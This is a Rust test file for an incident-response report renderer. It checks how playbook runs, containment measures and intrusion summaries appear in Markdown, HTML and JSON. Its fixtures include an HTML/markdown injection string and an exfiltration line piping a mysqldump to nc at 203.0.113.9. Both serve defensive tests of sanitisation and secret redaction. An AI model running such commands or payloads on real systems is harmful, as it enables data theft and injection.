//! Whole reports, from records as the cluster stores them.

mod intrusion;

use engine::State;
use engine::state::TaskCounts;
use engine::state::incidents::{EntryKind, Incident, TimelineEntry};
use serde_json::{Value, json};

use crate::{Format, Report, RunRecord};

/// 1 March 2026, 14:30:00 UTC.
const START_MS: u64 = 1_772_375_400_123;

fn task(host: &str, status: &str, output: &Value) -> Value {
    json!({
        "number": 0, "host": host, "status": status, "attempts": 1, "ended_at": START_MS + 4_000,
        "output": output.to_string(),
    })
}

fn step(action: &str, role: &Value, parameters: &Value, tasks: &[Value]) -> Value {
    let counts = TaskCounts {
        succeeded: tasks.iter().filter(|task| task["status"] == "Succeeded").count() as u32,
        failed: tasks.iter().filter(|task| task["status"] == "Failed").count() as u32,
        ..TaskCounts::default()
    };
    json!({
        "name": action.replace('.', "_"), "action": action, "role": role, "status": "succeeded", "reason": "",
        "impact": catalogue::find(action).map_or(catalogue::Impact::Observe, |action| action.impact),
        "started_at": START_MS + 1_000, "ended_at": START_MS + 5_000, "counts": counts,
        "parameters": parameters.to_string(), "tasks": tasks,
    })
}

/// A response to ten failed logins. `text` is in every field that somebody else writes.
fn response(text: &str) -> Vec<Value> {
    let mut verdict = step(
        "decide",
        &json!({"decision": "size(steps.logins) > 0"}),
        &Value::Null,
        &[],
    );
    verdict["output"] = json!({"why": text}).to_string().into();
    let mut skipped = step("host.isolate", &json!("action"), &json!({}), &[]);
    skipped["status"] = json!("skipped");
    let mut failed = task("gw-2", "Failed", &Value::Null);
    failed["error"] = json!({"code": "io", "message": text});
    let blocked = task(
        "gw-1",
        "Succeeded",
        &json!({"address": "192.0.2.9", "blocked": true, "until_ms": START_MS + 86_400_000}),
    );
    let block = json!({"address": "192.0.2.9", "reason": text});
    let ended = [task("web-1", "Succeeded", &json!({"user": "root"}))];
    vec![
        verdict,
        skipped,
        step("net.block", &json!("action"), &block, &[blocked, failed]),
        step(
            "identity.revoke_sessions",
            &json!("action"),
            &json!({"user": text}),
            &ended,
        ),
    ]
}

fn report(text: &str, steps: &[Value]) -> Report {
    let event =
        json!({"class_uid": 3002, "raw_data": "RAW", "device": {"hostname": text}, "user": {"name": "root"}});
    let record = json!({
        "id": "00000000-0000-7000-8000-000000000001", "revision": 1, "playbook": "logins", "version": 1,
        "status": "succeeded", "reason": "", "started_by": "trigger/logins/1", "started_at": START_MS,
        "ended_at": START_MS + 5_000, "inputs": {}, "event": null,
        "group": {"key": text, "count": 10, "events": vec![event; 10]}, "rollback": "", "not_undone": [],
        "left_out": [], "steps": steps, "approvals": [], "interventions": [], "files": [], "gaps": [],
    });
    let mut incident = Incident::default();
    (incident.title, incident.category) = (text.to_owned(), text.to_owned());
    (incident.description, incident.owner) = (text.to_owned(), Some(text.to_owned()));
    incident.opened_at.0 = START_MS + 2_000;
    let entries = [
        (2_000, format!("opened: {text}")),
        (200_000_000, format!("note: {text}")),
    ];
    incident.timeline = Vec::from(entries.map(|(after_ms, text)| TimelineEntry {
        at: engine::Timestamp(START_MS + after_ms),
        by: "operator/alice".to_owned(),
        text,
        facts: None,
    }));
    let mut report = Report::new(&State::default(), &incident, None);
    report.add_run(&serde_json::from_value::<RunRecord>(record).unwrap());
    report.finish()
}

fn first_page(report: &Report) -> String {
    let page = report.render(Format::Markdown, &[]);
    page.split_once("## Timeline").unwrap().0.to_owned()
}

#[test]
fn report_opens_with_sentences_about_hosts_accounts_deeds_and_open_items() {
    let page = first_page(&report("text", &response("words")));
    for sentence in [
        "**First containment:** after 4 seconds",
        "On 1 March 2026 at 14:30:00 UTC, 10 events about text started the playbook logins.",
        "It found: “words”. alice opened the incident at 14:30:02.",
        "The alerts came from text. Changes were made on gw-1 and web-1.",
        "Accounts that were acted on: words. Other accounts that it names: root.",
        "- At 14:30:04: The playbook logins blocked 192.0.2.9 on gw-1. Reason: “words”.",
        "ended the sessions of words on web-1.",
        "- The step net_block of logins on gw-2 failed: “words”.",
    ] {
        assert!(page.contains(sentence), "{sentence}\n{page}");
    }
}

#[test]
fn report_for_people_has_no_expressions_milliseconds_or_skipped_steps_and_folds_raw_events() {
    let report = report("text", &response("words"));
    for format in [Format::Markdown, Format::Html] {
        let page = report.render(format, &[]);
        for absent in ["size(steps", ".123", "400123", "_ms", "skipped", "host_isolate"] {
            assert!(!page.contains(absent), "{absent}\n{page}");
        }
        let (before, raw) = page.split_once("<details><summary>Raw events").unwrap();
        assert_eq!(
            (before.matches("RAW").count(), raw.matches("RAW").count()),
            (0, 10)
        );
        assert!(
            page.contains("3 March 2026") && page.contains("are drawn shorter"),
            "{page}"
        );
    }
    assert_eq!(report.render(Format::Html, &[]).matches("<svg").count(), 4);
    let json: Value = serde_json::from_str(&report.render(Format::Json, &[])).unwrap();
    assert_eq!(json["decision"][0]["because"], "size(steps.logins) > 0");
    assert_eq!(json["summary"]["accounts"], json!(["root", "words"]));
    assert_eq!(json["trigger"][0]["group"]["events"][9]["raw_data"], "RAW");
    assert!(json["timeline"].to_string().contains("step host_isolate skipped"));
}

#[test]
fn report_keeps_hostile_text_inert_in_every_sentence() {
    let hostile = "<img src=x> | [evil](http://evil.example/)\n# evil \u{202e}{}";
    let report = report(hostile, &response(hostile));
    let html = report.render(Format::Html, &[]);
    assert!(!html.contains("<img") && !html.contains('\u{202e}'), "{html}");
    let markdown = report.render(Format::Markdown, &[]);
    let outside_code: String = markdown.split('`').step_by(2).collect();
    assert!(
        !outside_code.contains("evil") && !outside_code.contains("<img"),
        "{markdown}"
    );
}

#[test]
fn report_claims_no_more_than_the_outputs_say() {
    let processes = json!({"processes": [{"pid": 7}]});
    for (action, parameters, output, expected) in [
        (
            "process.kill",
            &processes,
            json!({"killed": [{"pid": 7, "name": "nc", "exe": ""}], "gone": [], "refused": []}),
            "ended the process nc (7) on a.",
        ),
        (
            "process.kill",
            &processes,
            json!({"killed": [], "gone": [], "refused": [], "counts": {"killed": 0, "gone": 1, "refused": 0}}),
            "carried out `process.kill` on a. 1 process had ended before.",
        ),
        (
            "net.unblock",
            &json!({"address": "192.0.2.9"}),
            json!({"address": "192.0.2.9", "unblocked": false, "blocked_by": ["run"]}),
            "Another run still keeps",
        ),
        (
            "mail.purge",
            &json!({"messages": [{"mailbox": "m"}]}),
            json!({"purged": 0, "failed": [], "failed_count": 1}),
            "could not be moved",
        ),
    ] {
        let steps = [step(
            action,
            &json!("action"),
            parameters,
            &[task("a", "Succeeded", &output)],
        )];
        let page = first_page(&report("text", &steps));
        assert!(page.contains(expected), "{expected}\n{page}");
    }
    let mut unknown = step(
        "host.isolate",
        &json!("action"),
        &json!({}),
        &[task("a", "Unknown", &Value::Null)],
    );
    unknown["counts"]["unknown"] = json!(1);
    let page = first_page(&report("text", &[unknown]));
    assert!(
        page.contains("not known whether 1 change took effect") && page.contains("on a may or may not"),
        "{page}"
    );
    let mut trimmed = step("host.isolate", &json!("action"), &json!({}), &[]);
    trimmed["counts"]["succeeded"] = json!(3);
    assert!(first_page(&report("text", &[trimmed])).contains("The details of 3 tasks are not recorded."));
}

#[test]
fn report_of_a_large_response_keeps_its_first_page_short() {
    let tasks = Vec::from_iter((0..3_000).map(|host| {
        task(
            &format!("h{host}"),
            "Succeeded",
            &json!(catalogue::host::Isolated::default()),
        )
    }));
    let mut steps = vec![step("host.isolate", &json!("action"), &json!({}), &tasks)];
    steps.extend((0..300).map(|number| {
        let block = json!({"address": format!("10.0.{}.{}", number / 200, number % 200), "reason": number.to_string()});
        step("net.block", &json!("action"), &block, &tasks[..1])
    }));
    let report = report("text", &steps);
    let page = first_page(&report);
    assert!(page.len() < 3_000 && page.contains("and 2995 more"), "{page}");
    assert!(page.contains("293 more are in the timeline"), "{page}");
    assert_eq!(
        report.render(Format::Html, &[]).matches("<svg").count(),
        crate::MILESTONES_MAX
    );
}

#[test]
fn report_gives_a_later_change_its_own_time() {
    let mut tasks =
        ["a", "b", "c"].map(|host| task(host, "Succeeded", &json!(catalogue::host::Isolated::default())));
    tasks[2]["ended_at"] = json!(START_MS + 3_600_000);
    let steps = [step("host.isolate", &json!("action"), &json!({}), &tasks)];
    let page = first_page(&report("text", &steps));
    assert!(page.contains("isolated a and b.\n- At 15:30:00: "), "{page}");
}

#[test]
fn report_does_not_date_a_release_by_an_order_that_came_after_it() {
    let tasks = [("a", true), ("b", false)].map(|(host, was_isolated)| {
        task(
            host,
            "Succeeded",
            &json!({"released": true, "was_isolated": was_isolated, "foreign_edits": []}),
        )
    });
    let page = first_page(&report(
        "text",
        &[step("host.release", &json!("undo"), &json!({}), &tasks)],
    ));
    for words in [
        "ended the isolation of a.",
        "on b, but the measure was not in force",
    ] {
        assert!(page.contains(words), "{page}");
    }
}

#[test]
fn report_names_gaps_and_counts_no_log_line_as_a_message() {
    let gap = json!({"matches": [], "scanned": 1, "truncated": false, "skipped": [{"path": "/a", "code": "link_outside"}]});
    let notify = |to: &str| {
        let tasks = [task("web-1", "Succeeded", &json!({}))];
        step("notify", &json!("action"), &json!({"to": to}), &tasks)
    };
    let scans = [task("web-1", "Succeeded", &gap)];
    let scan = step("host.scan", &json!("action"), &json!({}), &scans);
    let page = first_page(&report(
        "text",
        &[scan, notify("log:soc"), notify("webhook:pager")],
    ));
    assert!(page.contains("has only a partial result"), "{page}");
    assert!(
        page.contains("sent 1 message to people, at webhook:pager"),
        "{page}"
    );
}

#[test]
fn report_counts_no_containment_that_changed_nothing() {
    let done = |action, parameters: Value, output: Value| {
        step(
            action,
            &json!("action"),
            &parameters,
            &[task("a", "Succeeded", &output)],
        )
    };
    let mut child = done("playbook other", json!({}), json!({}));
    child["impact"] = json!(catalogue::Impact::Contain);
    let mut watch = step("wait_event", &json!("finding"), &Value::Null, &[]);
    (watch["status"], watch["reason"]) = (json!("failed"), json!("expired: no event came in time"));
    let steps = [
        done(
            "host.isolate",
            json!({"dry_run": true}),
            json!(catalogue::host::Isolated::default()),
        ),
        done(
            "process.kill",
            json!({}),
            json!({"killed": [], "gone": [], "refused": []}),
        ),
        child,
        watch,
    ];
    let page = first_page(&report("text", &steps));
    assert!(page.contains("containment:** none recorded"), "{page}");
    assert!(!page.contains("isolat") && !page.contains("wait_event"), "{page}");
}

#[test]
fn report_puts_each_measure_on_its_own_host() {
    let steps = [("a", "192.0.2.1"), ("b", "192.0.2.2")].map(|(host, address)| {
        let tasks = [task(
            host,
            "Succeeded",
            &json!({"address": address, "blocked": true}),
        )];
        step(
            "net.block",
            &json!("action"),
            &json!({"address": address}),
            &tasks,
        )
    });
    let page = first_page(&report("text", &steps));
    assert!(
        page.contains("blocked 192.0.2.1 on a.") && page.contains("blocked 192.0.2.2 on b."),
        "{page}"
    );
}

#[test]
fn report_names_the_accounts_among_the_evidences_of_an_alert() {
    let mut report = report("text", &[]);
    report
        .story
        .add_event(&json!({"evidences": [{"user": {"name": "zoe"}}]}));
    assert!(first_page(&report).contains("root and zoe"));
}

#[test]
fn report_of_triage_has_the_alerts_their_accounts_and_who_was_told() {
    let mut row = triage::Row::default();
    (row.title, row.count) = ("Web shell".to_owned(), 3);
    (row.first_ms, row.last_ms) = (START_MS - 60_000, START_MS);
    row.subject = Some(triage::Entity::Host("web-1".into()));
    row.entities = vec![triage::Entity::Account("www".into())];
    let mut incident = Incident::default();
    incident.opened_at.0 = START_MS;
    incident.alerts.get_or_insert_default().group.rows.push(row);
    incident.timeline = Vec::from(
        ["opened: Web shell", "could not tell pager: timeout", "told chat"].map(|text| TimelineEntry {
            at: incident.opened_at,
            by: "triage".to_owned(),
            text: text.to_owned(),
            facts: None,
        }),
    );
    let page = first_page(&Report::new(&State::default(), &incident, None).finish());
    for sentence in [
        "3 alerts, raised from 14:29:00 to 14:30:00",
        "The gravest is “Web shell” about web-1.",
        "The alerts came from web-1. Accounts that it names: www.",
        "Cordon told chat of the incident. A message to pager was not delivered.",
    ] {
        assert!(page.contains(sentence), "{sentence}\n{page}");
    }
}

#[test]
fn report_writes_times_durations_and_modes_as_people_read_them() {
    let row = json!({"changed_ms": START_MS, "time": START_MS, "took_ms": 2_000, "lease_until_ms": 0, "mode": 0o104_755});
    assert_eq!(
        crate::markup::Markup::Html.cell("output", &row, 9),
        "changed: 2026-03-01 14:30:00<br>time: 2026-03-01 14:30:00<br>took: 2 seconds<br>lease_until: none<br>mode: 4755"
    );
}

#[test]
fn report_says_on_which_host_a_measure_is_lost() {
    let lines = [
        ("a", crate::MeasureStatus::InForce),
        ("b", crate::MeasureStatus::Lost),
    ]
    .map(|(place, status)| crate::MeasureLine {
        kind: catalogue::measure::Kind::Block,
        subject: "192.0.2.1".to_owned(),
        place: place.to_owned(),
        status,
        is_on_host: true,
        until_ms: Some(1_772_461_800_000),
    });
    let sentences = crate::measures::sentences(lines.iter());
    assert_eq!(
        Vec::from_iter(sentences.iter().map(crate::text::Text::plain)),
        [
            "The block of 192.0.2.1 on b no longer holds: something on the host has undone it.",
            "The block of 192.0.2.1 on a is in force until 2 March 2026 at 14:30 UTC."
        ]
    );
}

#[test]
fn report_takes_who_was_notified_from_the_facts() {
    let mut incident = Incident::default();
    incident.timeline.push(TimelineEntry {
        at: incident.opened_at,
        by: "triage".to_owned(),
        text: "told nobody".to_owned(),
        facts: Some(EntryKind::Notified("chat".to_owned()).into()),
    });
    let calls = Report::new(&State::default(), &incident, None)
        .calls_in_words()
        .plain();
    assert_eq!(calls.trim(), "Cordon told chat of the incident.");
}

#[test]
fn alarm_names_a_login_before_later_refused_ones() {
    let response = json!({
        "run": "00000000-0000-7000-8000-000000000001", "at_ms": 0, "ways": [], "gaps": [], "look_gaps": [],
        "returns": [
            {"at_ms": 1, "text": "192.0.2.1 logged in as tried to log in on web"},
            {"at_ms": 2, "text": "192.0.2.2 tried to log in as ann on web"},
            {"at_ms": 3, "text": "192.0.2.3 was turned away", "is_refused_login": true},
        ],
    });
    let mut incident = crate::Overview::of(&State::default(), &Incident::default(), None);
    incident.attack.response = serde_json::from_value(response).unwrap();
    let alarm = incident.alarms()[0].plain();
    assert!(alarm.contains("logged in as"), "{alarm}");
}

/// The unfinished report of an inferred intrusion through a service. Its step is that of a released version.
fn traced_report() -> Report {
    let (time, command) = ("2026-03-01T03:00:00Z", "mysqldump -pSECRET | nc 203.0.113.9 80");
    let step = json!({
        "id": "a", "time": time, "host": "db", "text": format!("ran `{command}`"), "certainty": "inferred",
        "source": "journal", "record": format!("sudo as=root: {command}"), "signs": ["collects_data"],
    });
    let story = json!({
        "steps": [step], "entry": step, "done": true, "questions": [], "verdict": "intrusion", "summary": "",
        "hosts": ["db"], "credentials": [], "sources": [], "truncated": false,
        "visits": [{"host": "db", "access": "service", "began": time, "ended": time, "certainty": "inferred"}],
        "indicators": [{"kind": "address", "value": "203.0.113.9", "certainty": "inferred"}],
        "trail_ends": [{"code": "candidates", "text": "192.0.2.7"}, {"code": "no_origin", "text": "`job SECRET`"}],
    });
    let mut report = Report::new(&State::default(), &Incident::default(), None);
    report.attack_mut().story = Some(serde_json::from_value(story).unwrap());
    report
}

#[test]
fn summary_states_no_guess_as_a_fact_and_has_no_arguments() {
    let summary = traced_report().incident.summary();
    let text = String::from_iter(summary.iter().map(|(_, text)| text.plain()));
    for part in [
        "probably got into db, through a service.",
        "The intruder probably reached db. They were probably root on db.",
        "They probably packed files or dumped a database on db. The data was probably sent to 203.0.113.9.",
        "they are not blamed: \"192.0.2.7\".",
        "The picture has gaps: \"`job ...`\".",
    ] {
        assert!(text.contains(part), "{part}: {text}");
    }
}

#[test]
fn report_without_arguments_keeps_its_summary() {
    let (whole, mut hidden) = (traced_report().finish(), traced_report());
    hidden.hide_arguments();
    let hidden = hidden.finish();
    assert_eq!(hidden.incident.summary(), whole.incident.summary());
    for (report, has_secret) in [(whole, true), (hidden, false)] {
        assert_eq!(report.render(Format::Html, &[]).contains("SECRET"), has_secret);
        assert_eq!(json!(report.incident).to_string().contains("SECRET"), has_secret);
    }
}
